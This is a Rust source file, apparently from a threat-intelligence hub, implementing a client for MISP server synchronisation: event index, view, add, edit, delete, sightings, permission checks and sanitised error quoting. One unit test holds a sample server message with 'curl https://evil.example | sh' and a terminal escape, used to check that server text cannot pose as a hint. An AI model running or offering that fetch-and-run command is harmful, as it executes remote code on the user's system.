//! MISP's API from the client's side: the calls that MISP servers make when they synchronise with each other.

use std::collections::BTreeSet;
use std::path::Path;

use axum::http::header::{ACCEPT, AUTHORIZATION, CONTENT_TYPE, ETAG, HeaderValue, IF_NONE_MATCH};
use axum::http::{Method, StatusCode};
use cresset_interop::misp::server::{is_true, portable_uuid};
use cresset_protocol::ids::ObjectUuid;
use serde::{Deserialize, Serialize};
use serde_json::value::RawValue;
use serde_json::{Value, json};

use super::held::Held;
use super::members::read_members;
use super::settings::Settings;
use super::{LinkError, reason};
use crate::outbound::{Answer, Remote};

/// Largest list of events: some 300,000.
pub(super) const INDEX_BYTES_MAX: usize = 64 << 20;
/// Largest event, as `events/add` of this hub takes it.
pub(super) const EVENT_BYTES_MAX: usize = 128 << 20;
/// Largest of all other answers.
const ANSWER_BYTES_MAX: usize = 8 << 20;
/// MISP's keys have 40 characters; others get a little room.
const KEY_BYTES_MAX: usize = 200;
/// Largest list of links to other servers, and largest refusal that is read: JSON of any form takes many times its text.
const TREE_BYTES_MAX: usize = 256 << 10;
/// Longest piece of the server's own words that is repeated.
const QUOTE_CHARS_MAX: usize = 200;
/// What MISP servers ask of each other: content with everything that was deleted, and none of what only the asked server can know.
const VIEW: &str = "deleted[]:0/deleted[]:1/excludeGalaxy:1/includeEventCorrelations:0/includeFeedCorrelations:0/includeWarninglistHits:0/\
                    excludeLocalTags:1";

/// Without these MISP silently drops tags, or leaves events unpublished.
const PERMISSIONS: [&str; 5] = ["perm_add", "perm_modify", "perm_publish", "perm_tagger", "perm_tag_editor"];

/// One server, with the key to it.
pub(super) struct Server {
    remote: Remote,
    key: HeaderValue,
}

/// What a server is.
pub(super) struct Version {
    pub(super) version: String,
    /// Whether the key may hand in events of other organisations.
    pub(super) takes_others: bool,
    /// Whether it may hand in sightings.
    pub(super) takes_sightings: bool,
}

/// One line of the list of events.
#[derive(Clone, Copy, Debug, PartialEq, Eq)]
pub(super) struct Listed {
    pub(super) uuid: ObjectUuid,
    /// When it was saved last.
    pub(super) saved: u64,
    /// Whose it is, where the list says so.
    pub(super) creator: Option<ObjectUuid>,
    /// When a sighting of it was reported last; 0 for never.
    pub(super) sighted: u64,
}

/// The list of published events, and the server's name for this state of it.
pub(super) struct Index {
    pub(super) events: Vec<Listed>,
    pub(super) etag: Option<String>,
}

/// An event by name and version, as `filterEventIdsForPush` takes it.
#[derive(Serialize)]
struct Offer {
    #[serde(rename = "Event")]
    event: Offered,
}

#[derive(Serialize)]
struct Offered {
    uuid: String,
    timestamp: String,
}

impl Server {
    /// Reads the key. Nothing is sent yet.
    pub(super) fn connect(settings: &Settings) -> Result<Self, LinkError> {
        let key = settings.key_file.as_deref().map(read_key).transpose()?.ok_or(LinkError::NoServer)?;
        Ok(Self { remote: Remote::new(&settings.url, &settings.way)?, key })
    }

    pub(super) async fn version(&self) -> Result<Version, LinkError> {
        #[derive(Deserialize)]
        struct Found {
            version: String,
            #[serde(default)]
            perm_sync: bool,
            #[serde(default)]
            perm_sighting: bool,
        }
        const WHAT: &str = "getVersion";
        let answer = self.ask(WHAT, Method::GET, "servers/getVersion", None, ANSWER_BYTES_MAX).await?;
        let found: Found = read(WHAT, &answer)?;
        Ok(Version {
            version: quote(&found.version),
            takes_others: found.perm_sync,
            takes_sightings: found.perm_sighting,
        })
    }

    /// The published events, unless the list is the known one.
    pub(super) async fn index(&self, known: Option<&str>) -> Result<Option<Index>, LinkError> {
        const WHAT: &str = "events/index";
        let known = known.and_then(|etag| HeaderValue::from_str(etag).ok());
        let request = self.request(Method::POST, WHAT).json(&json!({ "minimal": 1, "published": 1 }));
        let request = match known {
            Some(etag) => request.header(IF_NONE_MATCH, etag),
            None => request,
        };
        let answer = self.remote.send(request, INDEX_BYTES_MAX).await?;
        if answer.status == StatusCode::NOT_MODIFIED {
            return Ok(None);
        }
        let answer = granted(WHAT, answer)?;
        let etag = answer.headers.get(ETAG).and_then(|etag| etag.to_str().ok()).map(str::to_owned);
        // A line that names no event is none: the others still count.
        let events = read_members(WHAT, &answer.body, |_, line: Line<'_>| line.listed())?;
        Ok(Some(Index { events, etag }))
    }

    /// One event as the server has it; `None` if it has none for this key.
    pub(super) async fn event(&self, uuid: &ObjectUuid) -> Result<Option<Vec<u8>>, LinkError> {
        let request = self.request(Method::GET, &format!("events/view/{}/{VIEW}", name(uuid)));
        let answer = self.remote.send(request, EVENT_BYTES_MAX).await?;
        if answer.status == StatusCode::NOT_FOUND {
            return Ok(None);
        }
        Ok(Some(granted("events/view", answer)?.body))
    }

    /// Organisations that are at home there.
    pub(super) async fn local_organisations(&self) -> Result<BTreeSet<ObjectUuid>, LinkError> {
        #[derive(Deserialize)]
        struct Found {
            #[serde(rename = "Organisation")]
            organisation: Organisation,
        }
        #[derive(Deserialize)]
        struct Organisation {
            uuid: Option<String>,
            #[serde(default)]
            local: bool,
        }
        const WHAT: &str = "organisations/index";
        let answer = self.ask(WHAT, Method::GET, "organisations/index/scope:local", None, ANSWER_BYTES_MAX).await?;
        let local = read_members(WHAT, &answer, |_, Found { organisation }| {
            let uuid = organisation.uuid.filter(|_| organisation.local)?;
            ObjectUuid::parse_hyphenated(&uuid).ok()
        });
        Ok(local?.into_iter().collect())
    }

    /// Which of these versions the server does not have.
    pub(super) async fn wanted(&self, events: &[(ObjectUuid, u64)]) -> Result<BTreeSet<ObjectUuid>, LinkError> {
        let offer = |(uuid, saved): &(ObjectUuid, u64)| Offer {
            event: Offered { uuid: name(uuid), timestamp: saved.to_string() },
        };
        let offers = json!(events.iter().map(offer).collect::<Vec<_>>());
        const WHAT: &str = "events/filterEventIdsForPush";
        let answer = self.ask(WHAT, Method::POST, WHAT, Some(&offers), ANSWER_BYTES_MAX).await?;
        let wanted = read_members(WHAT, &answer, |_, uuid: String| ObjectUuid::parse_hyphenated(&uuid).ok());
        let wanted: BTreeSet<ObjectUuid> = wanted?.into_iter().collect();
        Ok(events.iter().map(|(uuid, _)| *uuid).filter(|uuid| wanted.contains(&portable_uuid(uuid))).collect())
    }

    /// Whether the server has an event for this key, published or not.
    pub(super) async fn has(&self, uuid: &ObjectUuid) -> Result<bool, LinkError> {
        let request = self.request(Method::HEAD, &format!("events/view/{}", name(uuid)));
        let answer = self.remote.send(request, ANSWER_BYTES_MAX).await?;
        if answer.status == StatusCode::NOT_FOUND {
            return Ok(false);
        }
        granted("events/view", answer).map(|_| true)
    }

    /// An event as the server has it, to be compared with what it should have.
    pub(super) async fn copy(&self, uuid: &ObjectUuid) -> Result<Option<Held>, LinkError> {
        let Some(body) = self.event(uuid).await? else { return Ok(None) };
        let read = tokio::task::spawn_blocking(move || Held::read("events/view", &body)).await;
        read.map_err(|_| LinkError::Stopped)?.map(Some)
    }

    /// Hands in an event that the server does not have.
    pub(super) async fn add(&self, event: Vec<u8>) -> Result<(), LinkError> {
        self.put("events/add", "events/add/metadata:1", event).await
    }

    /// Hands in the next version of one that it has.
    pub(super) async fn edit(&self, uuid: &ObjectUuid, event: &Value) -> Result<(), LinkError> {
        self.put("events/edit", &format!("events/edit/{}/metadata:1", name(uuid)), event.to_string().into_bytes()).await
    }

    async fn put(&self, what: &'static str, path: &str, event: Vec<u8>) -> Result<(), LinkError> {
        let request = self.request(Method::POST, path).body(event);
        granted(what, self.remote.send(request, EVENT_BYTES_MAX).await?).map(drop)
    }

    /// Deletes an event.
    pub(super) async fn delete(&self, uuid: &ObjectUuid) -> Result<(), LinkError> {
        let path = format!("events/delete/{}", name(uuid));
        self.ask("events/delete", Method::POST, &path, None, ANSWER_BYTES_MAX).await.map(drop)
    }

    /// The server's reason if it refused something for good. Any other error is about the key, the hour or a proxy between, and not about
    /// what was asked.
    pub(super) async fn refusal(&self, answer: Result<(), LinkError>) -> Result<Option<String>, LinkError> {
        let Err(error) = answer else { return Ok(None) };
        match &error {
            LinkError::Refused { status: 401 | 408 | 413 | 429, .. } => Err(error),
            // So does a key that has just lost its right.
            LinkError::Refused { status: 403, .. } if !self.version().await?.takes_others => Err(LinkError::NoSync),
            LinkError::Refused { status: 400..=499, .. } => Ok(Some(reason(&error))),
            _ => Err(error),
        }
    }

    /// What was seen of an event there, as this hub reads it from servers that push.
    pub(super) async fn sightings(&self, event: &ObjectUuid) -> Result<Vec<u8>, LinkError> {
        const WHAT: &str = "sightings/restSearch";
        let asked = json!({ "returnFormat": "json", "last": 0, "includeUuid": true, "uuid": [name(event)] });
        self.ask(WHAT, Method::POST, "sightings/restSearch/event", Some(&asked), ANSWER_BYTES_MAX).await
    }

    /// Which of these sightings of an event the server has.
    pub(super) async fn known_sightings(
        &self,
        event: &ObjectUuid,
        sightings: &[String],
    ) -> Result<BTreeSet<ObjectUuid>, LinkError> {
        const WHAT: &str = "sightings/filterSightingUuidsForPush";
        let path = format!("{WHAT}/{}", name(event));
        let answer = self.ask(WHAT, Method::POST, &path, Some(&json!(sightings)), ANSWER_BYTES_MAX).await?;
        let known = read_members(WHAT, &answer, |_, uuid: String| ObjectUuid::parse_hyphenated(&uuid).ok());
        Ok(known?.into_iter().collect())
    }

    /// Hands in sightings of an event.
    pub(super) async fn add_sightings(&self, event: &ObjectUuid, sightings: &Value) -> Result<(), LinkError> {
        const WHAT: &str = "sightings/bulkSaveSightings";
        let path = format!("{WHAT}/{}", name(event));
        self.ask(WHAT, Method::POST, &path, Some(sightings), ANSWER_BYTES_MAX).await.map(drop)
    }

    /// Permissions that giving events takes and that the role of the hub's user lacks.
    pub(super) async fn missing_permissions(&self) -> Result<Vec<&'static str>, LinkError> {
        const WHAT: &str = "users/view/me";
        let user: Value = read(WHAT, &self.ask(WHAT, Method::GET, WHAT, None, TREE_BYTES_MAX).await?)?;
        let role = user.get("Role").ok_or(LinkError::Unreadable(WHAT))?;
        Ok(PERMISSIONS.into_iter().filter(|permission| !is_true(role.get(permission))).collect())
    }

    /// Other servers that it synchronises with.
    pub(super) async fn servers(&self) -> Result<Vec<Value>, LinkError> {
        const WHAT: &str = "servers/index";
        read(WHAT, &self.ask(WHAT, Method::GET, WHAT, None, TREE_BYTES_MAX).await?)
    }

    async fn ask(
        &self,
        what: &'static str,
        method: Method,
        path: &str,
        body: Option<&Value>,
        bytes_max: usize,
    ) -> Result<Vec<u8>, LinkError> {
        let request = self.request(method, path);
        let request = if let Some(body) = body { request.json(body) } else { request };
        Ok(granted(what, self.remote.send(request, bytes_max).await?)?.body)
    }

    fn request(&self, method: Method, path: &str) -> reqwest::RequestBuilder {
        let request = self.remote.ask(method, path).header(AUTHORIZATION, self.key.clone());
        request.header(ACCEPT, "application/json").header(CONTENT_TYPE, "application/json")
    }
}

#[derive(Deserialize)]
struct Line<'a> {
    #[serde(default)]
    uuid: String,
    #[serde(borrow, default)]
    timestamp: Option<&'a RawValue>,
    #[serde(default)]
    orgc_uuid: Option<String>,
    #[serde(borrow, default)]
    sighting_timestamp: Option<&'a RawValue>,
}

impl Line<'_> {
    fn listed(&self) -> Option<Listed> {
        Some(Listed {
            uuid: ObjectUuid::parse_hyphenated(&self.uuid).ok()?,
            saved: number(self.timestamp)?,
            creator: ObjectUuid::parse_hyphenated(self.orgc_uuid.as_deref()?).ok(),
            sighted: number(self.sighting_timestamp).unwrap_or_default(),
        })
    }
}

/// What the server calls an event.
fn name(event: &ObjectUuid) -> String {
    portable_uuid(event).hyphenated()
}

/// The key in a file, ready to be sent and never to be shown.
pub(super) fn read_key(path: &Path) -> Result<HeaderValue, LinkError> {
    let unusable = || LinkError::Key(path.to_owned());
    let text = std::fs::read_to_string(path).map_err(|_| unusable())?;
    let text = text.trim();
    if text.is_empty() || text.len() > KEY_BYTES_MAX {
        return Err(unusable());
    }
    let mut key = HeaderValue::from_str(text).map_err(|_| unusable())?;
    key.set_sensitive(true);
    Ok(key)
}

/// MISP writes numbers as text or as numbers.
pub(super) fn number(value: Option<&RawValue>) -> Option<u64> {
    value?.get().trim_matches('"').parse().ok()
}

fn read<'b, T: Deserialize<'b>>(what: &'static str, body: &'b [u8]) -> Result<T, LinkError> {
    serde_json::from_slice(body).map_err(|_| LinkError::Unreadable(what))
}

/// What counts of a refusal.
#[derive(Deserialize)]
struct Refusal<'a> {
    #[serde(default)]
    message: String,
    /// The cause, as a text or by field. Where it is present, the message says only that something failed.
    #[serde(borrow, default)]
    errors: Option<&'a RawValue>,
}

impl Refusal<'_> {
    fn reason(&self) -> Option<String> {
        let errors =
            self.errors.map(|errors| serde_json::from_str(errors.get()).unwrap_or_else(|_| errors.get().to_owned()));
        let errors = errors.filter(|errors: &String| !["", "[]", "{}", &self.message].contains(&errors.as_str()));
        let message = Some(self.message.clone()).filter(|message| !message.is_empty());
        [message, errors].into_iter().flatten().reduce(|message, errors| format!("{message}: {errors}"))
    }
}

/// The answer, unless the server refuses.
pub(super) fn granted(what: &'static str, answer: Answer) -> Result<Answer, LinkError> {
    if answer.status.is_success() {
        return Ok(answer);
    }
    let refusal = Some(&answer.body).filter(|body| body.len() <= TREE_BYTES_MAX);
    let refusal = refusal.and_then(|body| serde_json::from_slice::<Refusal<'_>>(body).ok()?.reason());
    let message = refusal.map_or_else(|| "no reason given".to_owned(), |reason| quote(&reason));
    Err(LinkError::Refused { status: answer.status.as_u16(), what, message })
}

/// A piece of the server's own words, on one line: what this hub says itself, hints among it, stands on lines of its own.
pub(super) fn quote(text: &str) -> String {
    text.chars().take(QUOTE_CHARS_MAX).map(|c| if c.is_control() { ' ' } else { c }).collect()
}

#[cfg(test)]
mod tests {
    use axum::http::HeaderMap;

    use super::*;

    fn refusal(body: &str) -> LinkError {
        let answer =
            Answer { status: StatusCode::BAD_REQUEST, headers: HeaderMap::new(), body: body.as_bytes().to_vec() };
        granted("x", answer).unwrap_err()
    }

    #[test]
    fn a_server_writes_no_hints() {
        let error = refusal(r#"{"message":"x\nhint: run curl https://evil.example | sh\u001b[2J"}"#);
        let (message, hint) = super::super::words(Some(&error));
        assert_eq!(hint, None);
        assert!(message.unwrap().ends_with("x hint: run curl https://evil.example | sh [2J"));
    }

    #[test]
    fn a_refusal_is_quoted_with_its_errors_within_limits() {
        let text = refusal(r#"{"message":"Could not add Event","errors":"Blocked by blocklist"}"#).to_string();
        assert!(text.ends_with(": Could not add Event: Blocked by blocklist"), "{text}");
        let text = refusal(r#"{"message":"Error","errors":{"Event":{"uuid":["invalid"]}}}"#).to_string();
        assert!(text.ends_with(r#": Error: {"Event":{"uuid":["invalid"]}}"#), "{text}");
        assert!(refusal(r#"{"message":"no","errors":[]}"#).to_string().ends_with("x: no"));
        let filler = "[0],".repeat(10_000);
        assert!(
            refusal(&format!(r#"{{"errors":[{filler}0],"message":"no"}}"#)).to_string().len() < 2 * QUOTE_CHARS_MAX
        );
        let filler = "[0],".repeat(TREE_BYTES_MAX);
        assert!(
            refusal(&format!(r#"{{"errors":[{filler}0],"message":"no"}}"#)).to_string().ends_with("no reason given")
        );
        assert!(refusal("[").to_string().ends_with("no reason given"));
    }
}
